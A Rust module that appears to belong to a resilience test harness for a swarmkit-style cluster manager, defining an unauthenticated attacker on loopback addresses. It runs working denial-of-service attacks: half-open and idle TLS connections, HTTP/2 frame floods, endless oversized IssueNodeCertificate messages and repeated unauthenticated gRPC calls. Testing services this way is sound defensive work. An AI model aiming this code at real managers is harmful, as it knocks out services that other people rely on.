//! An unauthenticated attacker who can reach a node port.

use std::io;
use std::net::{IpAddr, SocketAddr};
use std::time::Duration;

use coffer_tls::{dial_once, first_contact_config};
use rustix::process::{Resource, getrlimit, setrlimit};
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::{TcpSocket, TcpStream};
use tokio::task::JoinSet;
use tokio::time::{sleep, timeout};
use tokio_rustls::TlsConnector;
use tokio_rustls::client::TlsStream;
use tokio_rustls::rustls::pki_types::ServerName;
use tonic::client::Grpc;
use tonic::codegen::http::uri::PathAndQuery;
use tonic::{Code, Request};

use crate::http2::{PREFACE, flood_with_data, floods, frame};
use crate::node::Node;
use crate::wire::Bytes;

/// Calls that need no client certificate. One returns the root CA, and the other requires a quorum
/// of managers.
pub const UNAUTHENTICATED_CALLS: [&str; 2] = [
    "/docker.swarmkit.v1.CA/GetRootCACertificate",
    "/docker.swarmkit.v1.NodeCA/NodeCertificateStatus",
];
/// The unauthenticated call that accepts the largest request.
pub const ISSUE: &str = "/docker.swarmkit.v1.NodeCA/IssueNodeCertificate";
/// The number of connections that never send anything. `SILENT` more go idle after the TLS
/// handshake.
const HALF_OPEN: u16 = 300;
const SILENT: u16 = 30;
/// The delay between attempts.
const PAUSE: Duration = Duration::from_millis(10);
/// The timeout for connecting and for the handshake.
const HANDSHAKE_TIMEOUT: Duration = Duration::from_secs(5);

/// An attacker with a loopback address that no node uses.
#[derive(Clone, Copy, Debug)]
pub struct Stranger(pub IpAddr);

impl Stranger {
    /// Creates an attacker whose address is derived from `number`.
    pub fn new(number: u16) -> Self {
        let [high, low] = number.to_be_bytes();
        Self(IpAddr::from([127, 0, high.max(1), low]))
    }

    /// Connects without sending anything.
    pub async fn connect(self, addr: SocketAddr) -> io::Result<TcpStream> {
        let socket = TcpSocket::new_v4()?;
        socket.bind(SocketAddr::new(self.0, 0))?;
        timeout(HANDSHAKE_TIMEOUT, socket.connect(addr)).await?
    }

    /// Completes a TLS handshake without a client certificate, and sends nothing more. The server
    /// name routes the connection to the leader.
    pub async fn handshake(self, addr: SocketAddr) -> io::Result<TlsStream<TcpStream>> {
        let stream = self.connect(addr).await?;
        let connector = TlsConnector::from(
            first_contact_config().expect("the TLS configuration should be valid"),
        );
        let name = ServerName::try_from("swarm-manager").expect("the server name is valid");
        timeout(HANDSHAKE_TIMEOUT, connector.connect(name, stream)).await?
    }
}

/// Runs every unauthenticated attack against a manager, concurrently and forever: idle connections
/// before and after the handshake, frame floods, endless messages, and valid calls. All of them run
/// on one thread, so this needs a `LocalSet`.
pub async fn attack(addr: SocketAddr) {
    let mut attacks = JoinSet::new();
    for number in 0..HALF_OPEN {
        attacks.spawn_local(repeat_forever(async move || {
            let mut stream = Stranger::new(number).connect(addr).await?;
            stream.read_u8().await
        }));
    }
    for number in 0..SILENT {
        attacks.spawn_local(repeat_forever(async move || {
            let mut stream = Stranger::new(number).handshake(addr).await?;
            stream.read_u8().await
        }));
    }
    for flood in 0..floods().len() {
        attacks.spawn_local(repeat_forever(async move || {
            let (_, first, next) = &floods()[flood];
            let mut stream = Stranger::new(1).handshake(addr).await?;
            stream.write_all(&[PREFACE, &frame(4, 0, 0, &[]), first].concat()).await?;
            for count in 0.. {
                stream.write_all(&next(count)).await?;
            }
            Ok(0)
        }));
    }
    attacks.spawn_local(repeat_forever(async move || {
        let stream = Stranger::new(2).handshake(addr).await?;
        Ok(flood_with_data(stream, ISSUE, 16, 16 << 20, usize::MAX).await)
    }));
    for path in UNAUTHENTICATED_CALLS {
        attacks.spawn_local(repeat_forever(async move || repeat_call(addr, path).await));
    }
    attacks.join_all().await;
}

/// Repeats a call until the server becomes unavailable.
async fn repeat_call(addr: SocketAddr, path: &'static str) -> io::Result<()> {
    let config = first_contact_config().expect("the TLS configuration should be valid");
    let channel = dial_once(config, &addr.to_string(), "swarm-manager").await;
    let channel = channel.map_err(io::Error::other)?;
    loop {
        let mut grpc = Grpc::new(channel.clone());
        grpc.ready().await.map_err(io::Error::other)?;
        let response = grpc.unary(Request::new(Vec::new()), PathAndQuery::from_static(path), Bytes);
        if response.await.is_err_and(|status| status.code() == Code::Unavailable) {
            return Ok(());
        }
    }
}

/// Repeats an attack forever, ignoring its result.
async fn repeat_forever<T>(mut attack: impl AsyncFnMut() -> io::Result<T>) {
    loop {
        attack().await.ok();
        sleep(PAUSE).await;
    }
}

/// Returns the address of a node's port.
pub fn node_port_addr(node: &Node) -> SocketAddr {
    node.address()
        .expect("the node should have an address")
        .parse()
        .expect("the address should be valid")
}

/// Raises the descriptor limit to at least `count`, for this process and the daemons that it
/// starts.
pub fn raise_descriptor_limit(count: u64) {
    let mut limit = getrlimit(Resource::Nofile);
    limit.current = limit.current.map(|current| current.max(count));
    limit.maximum = limit.maximum.map(|max| max.max(count));
    setrlimit(Resource::Nofile, limit).expect("raising the descriptor limit should succeed");
}
